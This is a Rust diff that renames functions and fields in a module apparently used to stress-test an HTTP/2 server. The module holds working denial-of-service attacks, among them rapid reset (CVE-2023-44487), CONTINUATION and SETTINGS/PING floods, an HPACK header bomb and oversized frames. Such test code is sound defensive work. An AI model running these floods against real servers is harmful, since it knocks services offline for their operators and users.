@@ -20,23 +20,23 @@ pub(super) const ATTACKS: &[Attack] = &[
     Attack {
         name: "HTTP/2 that goes on with nothing",
         connections: 500,
-        tactic: |stream| Box::pin(silent(stream)),
+        per_connection: |stream| Box::pin(silent(stream)),
     },
     Attack {
         name: "rapid reset",
         connections: 4,
-        tactic: |stream| Box::pin(rapid_reset(stream)),
+        per_connection: |stream| Box::pin(rapid_reset(stream)),
     },
     Attack {
         name: "CONTINUATION without end",
         connections: 4,
-        tactic: |stream| Box::pin(continuations(stream)),
+        per_connection: |stream| Box::pin(continuations(stream)),
     },
     Attack {
         name: "SETTINGS without end",
         connections: 4,
-        tactic: |stream| {
-            Box::pin(repeat(
+        per_connection: |stream| {
+            Box::pin(flood(
                 stream,
                 frame(SETTINGS, 0, 0, &[0, 4, 0, 0, 255, 255]),
             ))
@@ -45,23 +45,23 @@ pub(super) const ATTACKS: &[Attack] = &[
     Attack {
         name: "PING without end",
         connections: 4,
-        tactic: |stream| Box::pin(repeat(stream, frame(PING, 0, 0, &[7; 8]))),
+        per_connection: |stream| Box::pin(flood(stream, frame(PING, 0, 0, &[7; 8]))),
     },
     Attack {
         name: "unknown frames without end",
         connections: 4,
-        tactic: |stream| Box::pin(repeat(stream, frame(UNKNOWN, 0, 0, &[7; 64]))),
+        per_connection: |stream| Box::pin(flood(stream, frame(UNKNOWN, 0, 0, &[7; 64]))),
     },
     Attack {
         name: "empty DATA without end",
         connections: 4,
-        tactic: |stream| Box::pin(empty_data(stream)),
+        per_connection: |stream| Box::pin(empty_data(stream)),
     },
     Attack {
         name: "windows beyond their limit",
         connections: 4,
-        tactic: |stream| {
-            Box::pin(repeat(
+        per_connection: |stream| {
+            Box::pin(flood(
                 stream,
                 frame(WINDOW_UPDATE, 0, 0, &[127, 255, 255, 255]),
             ))
@@ -70,33 +70,33 @@ pub(super) const ATTACKS: &[Attack] = &[
     Attack {
         name: "a frame of 16 MiB",
         connections: 4,
-        tactic: |stream| Box::pin(huge_frame(stream)),
+        per_connection: |stream| Box::pin(huge_frame(stream)),
     },
     Attack {
         name: "a megabyte of headers",
         connections: 4,
-        tactic: |stream| Box::pin(many_headers(stream)),
+        per_connection: |stream| Box::pin(many_headers(stream)),
     },
     Attack {
         name: "headers that unpack to 64 MB",
         connections: 4,
-        tactic: |stream| Box::pin(header_bomb(stream)),
+        per_connection: |stream| Box::pin(header_bomb(stream)),
     },
     Attack {
         name: "calls that are begun only",
         connections: 4,
-        tactic: |stream| Box::pin(begun_calls(stream)),
+        per_connection: |stream| Box::pin(unfinished_calls(stream)),
     },
 ];
 
 async fn silent(mut stream: TcpStream) -> io::Result<()> {
-    wire::greet(&mut stream, &[]).await?;
+    wire::send_preface(&mut stream, &[]).await?;
     std::future::pending().await
 }
 
 /// One frame, over and over.
-async fn repeat(mut stream: TcpStream, one: Vec<u8>) -> io::Result<()> {
-    wire::greet(&mut stream, &[]).await?;
+async fn flood(mut stream: TcpStream, one: Vec<u8>) -> io::Result<()> {
+    wire::send_preface(&mut stream, &[]).await?;
     let many = one.repeat(BATCH);
     loop {
         stream.write_all(&many).await?;
@@ -104,15 +104,15 @@ async fn repeat(mut stream: TcpStream, one: Vec<u8>) -> io::Result<()> {
 }
 
 /// Numbers of streams, as a client gives them.
-fn streams() -> impl Iterator<Item = u32> {
+fn stream_ids() -> impl Iterator<Item = u32> {
     (1..=i32::MAX.cast_unsigned()).step_by(2)
 }
 
 /// CVE-2023-44487.
 async fn rapid_reset(mut stream: TcpStream) -> io::Result<()> {
-    wire::greet(&mut stream, &[]).await?;
-    for number in streams() {
-        let mut bytes = frame(HEADERS, END_HEADERS, number, &wire::call(PUT));
+    wire::send_preface(&mut stream, &[]).await?;
+    for number in stream_ids() {
+        let mut bytes = frame(HEADERS, END_HEADERS, number, &wire::request_headers(PUT));
         bytes.extend(frame(RST_STREAM, 0, number, &[0, 0, 0, 8]));
         stream.write_all(&bytes).await?;
     }
@@ -121,8 +121,8 @@ async fn rapid_reset(mut stream: TcpStream) -> io::Result<()> {
 
 /// CVE-2024-27316 and others.
 async fn continuations(mut stream: TcpStream) -> io::Result<()> {
-    wire::greet(&mut stream, &[]).await?;
-    let mut bytes = frame(HEADERS, 0, 1, &wire::call(PUT));
+    wire::send_preface(&mut stream, &[]).await?;
+    let mut bytes = frame(HEADERS, 0, 1, &wire::request_headers(PUT));
     let piece = wire::header("x-more", &[b'a'; 200]).repeat(70);
     loop {
         bytes.extend(frame(CONTINUATION, 0, 1, &piece));
@@ -132,8 +132,8 @@ async fn continuations(mut stream: TcpStream) -> io::Result<()> {
 }
 
 async fn empty_data(mut stream: TcpStream) -> io::Result<()> {
-    wire::greet(&mut stream, &[]).await?;
-    let call = frame(HEADERS, END_HEADERS, 1, &wire::call(PUT));
+    wire::send_preface(&mut stream, &[]).await?;
+    let call = frame(HEADERS, END_HEADERS, 1, &wire::request_headers(PUT));
     stream.write_all(&call).await?;
     let many = frame(DATA, 0, 1, &[]).repeat(BATCH);
     loop {
@@ -142,8 +142,8 @@ async fn empty_data(mut stream: TcpStream) -> io::Result<()> {
 }
 
 async fn huge_frame(mut stream: TcpStream) -> io::Result<()> {
-    wire::greet(&mut stream, &[]).await?;
-    let head = wire::head((1 << 24) - 1, DATA, 0, 1);
+    wire::send_preface(&mut stream, &[]).await?;
+    let head = wire::frame_header((1 << 24) - 1, DATA, 0, 1);
     stream.write_all(&head).await?;
     let zeros = [0; 64 * 1024];
     for _ in 0..256 {
@@ -153,10 +153,10 @@ async fn huge_frame(mut stream: TcpStream) -> io::Result<()> {
 }
 
 async fn many_headers(mut stream: TcpStream) -> io::Result<()> {
-    wire::greet(&mut stream, &[]).await?;
+    wire::send_preface(&mut stream, &[]).await?;
     let piece = wire::header("x-more", &[b'a'; 200]).repeat(70);
-    for number in streams() {
-        let mut bytes = frame(HEADERS, END_STREAM, number, &wire::call(PUT));
+    for number in stream_ids() {
+        let mut bytes = frame(HEADERS, END_STREAM, number, &wire::request_headers(PUT));
         for left in (0..70).rev() {
             let flags = if left == 0 { END_HEADERS } else { 0 };
             bytes.extend(frame(CONTINUATION, flags, number, &piece));
@@ -168,16 +168,16 @@ async fn many_headers(mut stream: TcpStream) -> io::Result<()> {
 
 /// A header of 4,000 bytes goes into the table, and is then named by one byte, 16,000 times.
 async fn header_bomb(mut stream: TcpStream) -> io::Result<()> {
-    wire::greet(&mut stream, &[]).await?;
+    wire::send_preface(&mut stream, &[]).await?;
     let mut indexed = wire::header("x-bomb", &[b'a'; 4_000]);
     indexed[0] = 0x40;
-    let mut first = wire::call(PUT);
+    let mut first = wire::request_headers(PUT);
     first.extend(indexed);
-    let mut numbers = streams();
+    let mut numbers = stream_ids();
     let mut next = || numbers.next().expect("connections end sooner");
     let bytes = frame(HEADERS, END_HEADERS | END_STREAM, next(), &first);
     stream.write_all(&bytes).await?;
-    let mut block = wire::call(PUT);
+    let mut block = wire::request_headers(PUT);
     block.resize(16_000, 0xbe);
     loop {
         let bytes = frame(HEADERS, END_HEADERS | END_STREAM, next(), &block);
@@ -185,10 +185,10 @@ async fn header_bomb(mut stream: TcpStream) -> io::Result<()> {
     }
 }
 
-async fn begun_calls(mut stream: TcpStream) -> io::Result<()> {
-    wire::greet(&mut stream, &[]).await?;
-    for number in streams() {
-        let bytes = frame(HEADERS, END_HEADERS, number, &wire::call(PUT));
+async fn unfinished_calls(mut stream: TcpStream) -> io::Result<()> {
+    wire::send_preface(&mut stream, &[]).await?;
+    for number in stream_ids() {
+        let bytes = frame(HEADERS, END_HEADERS, number, &wire::request_headers(PUT));
         stream.write_all(&bytes).await?;
     }
     Ok(())
